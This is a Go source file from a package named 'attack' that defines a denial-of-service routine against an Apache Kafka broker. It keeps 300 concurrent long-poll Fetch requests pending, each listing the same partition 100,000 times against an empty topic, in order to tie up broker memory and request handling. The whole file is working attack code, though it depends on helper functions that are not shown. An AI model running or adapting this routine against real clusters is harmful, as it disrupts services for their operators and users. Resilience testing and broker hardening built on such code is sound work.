package attack

import (
	"context"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// WidePolls keeps 300 long polls waiting, each of which names one partition
// 100,000 times. The topic must be empty, or they are answered at once.
func WidePolls(ctx context.Context, t Target) error {
	req := kmsg.NewPtrFetchRequest()
	req.Version = 4
	req.MinBytes = 1
	req.MaxWaitMillis = 30_000
	req.Topics = []kmsg.FetchRequestTopic{{Topic: t.Topic, Partitions: make([]kmsg.FetchRequestTopicPartition, 100_000)}}
	return crowd(ctx, 300, t.dial, ignoringReplies(frame(req)))
}
